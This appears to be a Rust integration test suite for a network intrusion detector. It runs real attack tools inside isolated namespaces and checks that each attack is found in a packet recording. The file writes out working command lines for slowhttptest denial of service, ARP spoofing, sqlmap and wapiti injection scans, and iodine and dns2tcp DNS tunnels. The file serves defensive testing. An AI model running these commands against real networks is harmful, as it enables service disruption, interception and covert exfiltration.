//! Real tools attack a host, or misuse it, in network namespaces. The judge finds each attack in a recording of the
//! host's interface.

#![allow(clippy::unwrap_used, reason = "a panic reports the failure")]

use netguard_core::kind::Kind;
use netguard_lab::evaluate::evaluate;
use netguard_testkit::{
    network::{LinkEnd, Network, inside, ip},
    requirements::{can_run, has_programs, has_root},
    waiting::wait_until,
};
use std::{
    fs::{self, File},
    io::{BufRead as _, BufReader, Read as _, Write as _},
    net::{TcpListener, TcpStream, UdpSocket},
    path::{Path, PathBuf},
    process::{Child, Command, Stdio},
    thread,
};
use tempfile::TempDir;

const ROUTER: &str = "10.77.0.1";
const HOST: &str = "10.77.0.2";
const ATTACKER: &str = "10.77.0.9";
const ATTACKER_MAC: &str = "02:00:00:00:00:09";
/// The last datagram of a recording.
const END: &[u8] = b"end of the recording";
/// What is transferred through a tunnel, in bytes.
const TRANSFERRED: usize = 40_000;

/// A running program. It is killed when this is dropped, or when the test ends in another way.
struct Tool {
    process: Child,
    log: PathBuf,
}

impl Tool {
    /// Waits until the program has ended.
    fn finish(mut self) {
        self.process.wait().unwrap();
    }

    fn output(&self) -> String {
        String::from_utf8_lossy(&fs::read(&self.log).unwrap()).into_owned()
    }

    fn wait_for_lines(&self, text: &str, count: usize) {
        wait_until(&format!("{} contains {text:?} {count} times", self.log.display()), || {
            self.output().lines().filter(|line| line.contains(text)).count() >= count
        });
    }
}

impl Drop for Tool {
    fn drop(&mut self) {
        let _ = self.process.kill();
        let _ = self.process.wait();
    }
}

/// A router, a host and an attacker on one link. The packets of the host are recorded.
struct Link {
    recorder: Tool,
    dir: TempDir,
    host: String,
    attacker: String,
    _network: Network,
}

impl Link {
    /// Returns `None` if root or one of these programs is missing, which is a failure in CI.
    fn start(name: &str, programs: &[&str]) -> Option<Self> {
        if !has_root() || !has_programs(&["tcpdump", "setpriv"]) || !has_programs(programs) {
            return None;
        }
        let mut network = Network::default();
        let [switch, router, host, attacker] =
            ["switch", "router", "host", "attacker"].map(|role| network.add_host(&format!("{name}-{role}")));
        ip(&switch, "link add bridge0 type bridge forward_delay 0 mcast_snooping 0\nlink set bridge0 up");
        for (namespace, port, address) in
            [(&router, "port1", ROUTER), (&host, "port2", HOST), (&attacker, "port3", ATTACKER)]
        {
            network.connect([
                LinkEnd { namespace, interface: "eth0", addresses: &[&format!("{address}/24")] },
                LinkEnd { namespace: &switch, interface: port, addresses: &[] },
            ]);
            ip(&switch, &format!("link set {port} master bridge0"));
        }
        ip(&attacker, &format!("link set eth0 address {ATTACKER_MAC}"));
        let dir = tempfile::tempdir().unwrap();
        // With `--immediate-mode`, each packet would take 64 KiB of the buffer, and a busy machine would lose bursts.
        let record = ["tcpdump", "-Z", "root", "-B", "65536", "-U", "-i", "eth0", "-w", "recording"];
        let recorder = start(dir.path(), &host, &record);
        recorder.wait_for_lines("listening on", 1);
        Some(Self { recorder, dir, host, attacker, _network: network })
    }

    /// Starts a program in a namespace. Its files are in the directory of the link.
    fn run(&self, namespace: &str, command: &[&str]) -> Tool {
        start(self.dir.path(), namespace, command)
    }

    /// Ends the recording, and requires that it leads to a decision of this kind about this target. Returns the reason.
    fn expect(mut self, kind: Kind, target: &str) -> String {
        let recording = self.dir.path().join("recording");
        wait_until("the recording is complete", || {
            inside(&self.attacker, || {
                UdpSocket::bind((ATTACKER, 0)).unwrap().send_to(END, (HOST, 9)).unwrap()
            });
            fs::read(&recording).unwrap().windows(END.len()).any(|window| window == END)
        });
        self.recorder.process.kill().unwrap();
        let evaluation = evaluate(&[recording], None).unwrap();
        let decisions = &evaluation.cases[0].judged.decisions;
        let found = decisions
            .iter()
            .find(|found| found.kinds.contains(&kind) && found.target.without_ports().to_string() == target)
            .unwrap_or_else(|| panic!("no decision for {kind} about {target}: {decisions:?}"));
        found.reason.clone()
    }
}

fn start(dir: &Path, namespace: &str, command: &[&str]) -> Tool {
    let log = dir.join(format!("{}.log", command[0]));
    let output = File::create(&log).unwrap();
    let process = Command::new("setpriv")
        .args(["--pdeathsig", "KILL", "ip", "netns", "exec", namespace])
        .args(command)
        .env("HOME", dir)
        .current_dir(dir)
        .stdin(Stdio::null())
        .stdout(output.try_clone().unwrap())
        .stderr(output)
        .spawn()
        .unwrap();
    Tool { process, log }
}

/// Serves a page with a link and a form, and a large file, until the test program ends.
fn serve_pages(host: &str) {
    let listener = inside(host, || TcpListener::bind((HOST, 80)).unwrap());
    thread::spawn(move || {
        for client in listener.incoming().flatten() {
            thread::spawn(move || serve_page(client));
        }
    });
}

/// Answers a request once all of it has arrived.
fn serve_page(client: TcpStream) {
    let mut client = BufReader::new(client);
    let mut head = String::new();
    while !head.ends_with("\r\n\r\n") {
        if client.read_line(&mut head).unwrap_or(0) == 0 {
            return;
        }
    }
    let head = head.to_ascii_lowercase();
    let length = head.split_once("content-length: ").and_then(|(_, rest)| rest.lines().next()?.parse().ok());
    if client.read_exact(&mut vec![0; length.unwrap_or(0)]).is_err() {
        return;
    }
    let target = head.split(' ').nth(1).unwrap_or_default();
    let page = match target {
        "/large" => "x".repeat(256 << 10),
        // wapiti only continues with parameters that a page repeats.
        _ => format!(
            "<html>{target}<a href='/item?id=1'>1</a><form action='/find'><input name='word'></form></html>"
        ),
    };
    let answer = format!(
        "HTTP/1.1 200 OK\r\nContent-Type: text/html\r\nContent-Length: {}\r\nConnection: close\r\n\r\n{page}",
        page.len()
    );
    let _ = client.get_mut().write_all(answer.as_bytes());
}

/// Transfers data from this address, which is that of the attacker's end of a tunnel, to the host.
fn transfer(link: &Link, [server, client]: [(&str, u16); 2]) {
    let listener = inside(&link.attacker, || TcpListener::bind(server).unwrap());
    let sender = thread::spawn(move || {
        let (mut stream, _) = listener.accept().unwrap();
        stream.read_exact(&mut [0]).unwrap();
        // Random data, so that no tunnel can compress it.
        let mut data = vec![0; TRANSFERRED];
        File::open("/dev/urandom").unwrap().read_exact(&mut data).unwrap();
        stream.write_all(&data).unwrap();
    });
    let mut received = Vec::new();
    inside(&link.host, || {
        let mut stream = TcpStream::connect(client).unwrap();
        stream.write_all(b"x").unwrap();
        stream.read_to_end(&mut received).unwrap();
    });
    sender.join().unwrap();
    assert_eq!(received.len(), TRANSFERRED);
}

#[test]
fn slowhttptest_is_found_in_each_mode() {
    let headers = ["-H", "-x", "8", "-u", "http://10.77.0.2/"];
    let body = ["-B", "-x", "8", "-u", "http://10.77.0.2/find"];
    let ranges = ["-R", "-a", "5", "-b", "2000", "-u", "http://10.77.0.2/large"];
    let read = ["-X", "-w", "10", "-y", "20", "-n", "3", "-z", "8", "-u", "http://10.77.0.2/large"];
    thread::scope(|scope| {
        for (name, mode) in
            [("headers", &headers[..]), ("body", &body[..]), ("read", &read[..]), ("ranges", &ranges[..])]
        {
            scope.spawn(move || {
                let Some(link) = Link::start(name, &["slowhttptest"]) else { return };
                serve_pages(&link.host);
                let shared = ["slowhttptest", "-c", "50", "-r", "50", "-i", "4", "-l", "24"];
                link.run(&link.attacker, &[&shared[..], mode].concat()).finish();
                link.expect(Kind::SlowHttp, ATTACKER);
            });
        }
    });
}

#[test]
fn arpspoof_is_found_with_its_mac_address() {
    let Some(link) = Link::start("arp", &["arpspoof"]) else { return };
    // The host learns the router's MAC address.
    inside(&link.host, || UdpSocket::bind((HOST, 0)).unwrap().send_to(b"x", (ROUTER, 9)).unwrap());
    let arpspoof = link.run(&link.attacker, &["arpspoof", "-i", "eth0", "-t", HOST, ROUTER]);
    // It sends a claim every two seconds, and reports each. The first three may answer the host's request.
    arpspoof.wait_for_lines("arp reply", 14);
    let reason = link.expect(Kind::ArpSpoof, &format!("arp/{ROUTER}:0"));
    assert!(reason.starts_with(ATTACKER_MAC), "{reason}");
}

#[test]
fn sqlmap_is_found_although_it_hides_its_name() {
    let Some(link) = Link::start("sqlmap", &["sqlmap"]) else { return };
    serve_pages(&link.host);
    let page = format!("http://{HOST}/item?id=1");
    link.run(&link.attacker, &["sqlmap", "--batch", "--random-agent", "-u", &page]).finish();
    link.expect(Kind::WebSqli, ATTACKER);
}

#[test]
fn wapiti_is_found_although_it_hides_its_name() {
    let Some(link) = Link::start("wapiti", &["wapiti"]) else { return };
    serve_pages(&link.host);
    let site = format!("http://{HOST}/");
    let command = ["wapiti", "-u", &site, "-m", "xss", "-A", "Mozilla/5.0", "-f", "txt", "-o", "report"];
    link.run(&link.attacker, &command).finish();
    link.expect(Kind::WebXss, ATTACKER);
}

/// Transfers data through iodine with these options.
fn tunnel_through_iodine(name: &str, options: &[&str]) {
    if !can_run(
        Path::new("/dev/net/tun").exists(),
        "iodine needs a tun device, which this kernel does not have",
    ) {
        return;
    }
    let Some(link) = Link::start(name, &["iodine", "iodined"]) else { return };
    let server = ["iodined", "-f", "-c", "-P", "secret", "172.30.0.1", "t.example.org"];
    let server = link.run(&link.attacker, &server);
    server.wait_for_lines("Listening to dns", 1);
    let client = [&["iodine", "-f", "-P", "secret"][..], options, &[ATTACKER, "t.example.org"]].concat();
    let client = link.run(&link.host, &client);
    client.wait_for_lines("Connection setup complete", 1);
    transfer(&link, [("172.30.0.1", 9_000); 2]);
    link.expect(Kind::DnsTunnel, HOST);
}

#[test]
fn iodine_is_found_when_it_sends_data_in_names_and_aliases() {
    for record_type in ["NULL", "A"] {
        tunnel_through_iodine("iodine", &["-r", "-m", "200", "-T", record_type]);
    }
}

#[test]
fn iodine_is_found_when_it_sends_data_directly_to_the_port_of_dns() {
    tunnel_through_iodine("raw", &[]);
}

#[test]
fn dns2tcp_is_found() {
    let Some(link) = Link::start("dns2tcp", &["dns2tcpc", "dns2tcpd"]) else { return };
    let configuration = format!(
        "listen = {ATTACKER}\nport = 53\nuser = nobody\nchroot = /tmp\ndomain = t.example.org\nresources = data:127.0.0.1:9000\n"
    );
    fs::write(link.dir.path().join("configuration"), configuration).unwrap();
    let server = link.run(&link.attacker, &["dns2tcpd", "-F", "-d", "1", "-f", "configuration"]);
    server.wait_for_lines("Listening on", 1);
    let client = ["dns2tcpc", "-z", "t.example.org", "-r", "data", "-l", "2222", "-d", "1", ATTACKER];
    let client = link.run(&link.host, &client);
    client.wait_for_lines("Listening on port", 1);
    transfer(&link, [("127.0.0.1", 9_000), ("127.0.0.1", 2_222)]);
    link.expect(Kind::DnsTunnel, HOST);
}
